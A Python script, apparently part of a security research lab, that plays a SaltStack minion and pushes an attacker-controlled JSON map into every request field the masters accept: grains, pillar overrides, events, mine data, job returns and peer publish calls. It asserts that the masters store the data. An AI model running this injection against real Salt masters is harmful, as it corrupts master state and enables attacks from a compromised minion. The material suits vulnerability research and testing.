"""Sends the map in $LAB/map.json in every request of a stock minion that carries a free value.

poison.rs runs this with the minion's id, and checks what the masters have stored.
"""

import json
import re
import sys

from client import BAD_LOAD, LAB, Minion, clear, send, shell

with open(f"{LAB}/map.json", encoding="utf-8") as file:
    poison = json.load(file)

minion = Minion(sys.argv[1])
sign_in = clear({**minion.auth.minion_sign_in_payload(), "autosign_grains": {"a": poison}})
assert (send(sign_in) == BAD_LOAD) == (len(json.dumps(poison)) > 8192)

grains = {"a": poison}
for fields, pillar in [
    ({}, {"echo": poison}),
    ({"pillar_override": poison}, {"echo": poison, **poison}),
    ({"extra_minion_data": poison}, {"echo": poison}),
]:
    assert minion.pillar(grains=grains, **fields) == pillar, list(fields)

tag = f"poison/{minion.id}"
run = {"jid": "req", "fun": "test.arg", "return": True}
for cmd, fields in [
    ("_minion_event", {"tag": f"{tag}/data", "data": poison}),
    ("_minion_event", {"tag": f"{tag}/extra", "data": {}, **poison}),
    ("_minion_event", {"events": [{"tag": f"{tag}/list", "data": poison}]}),
    ("_mine", {"data": {"a": poison}}),
    # Each of these opens a job. The last mapping in `fun_args` holds the keyword arguments.
    ("_return", {**run, "return": poison}),
    ("_return", {**run, "fun_args": [poison, {}]}),
    ("_return", {**run, "metadata": poison}),
    ("_return", {**run, "schedule": "a", "return": poison}),
    ("_return", {**run, "schedule": "b", "fun_args": [poison, {}]}),
    ("_return", {**run, "schedule": "c", "fun_args": [poison]}),
    ("_return", {**run, "schedule": "d", "metadata": poison}),
]:
    assert minion.call(cmd, **fields) not in [BAD_LOAD, False], (cmd, list(fields))

peer = {"fun": "test.arg", "arg": [poison], "tmo": 60}
assert minion.call("minion_pub", **peer, tgt="minion-1", tgt_type="glob")["minions"] == ["minion-1"]
assert minion.call("minion_runner", **peer)["args"] == [poison]
assert minion.call("_master_tops", opts={"grains": grains}) == {}

jid = re.search(r"\d{20}", shell(f"salt --async {minion.id} test.ping"))[0]
assert minion.answer({"jid": jid, "fun": "test.ping"}, poison) != BAD_LOAD
print(jid)
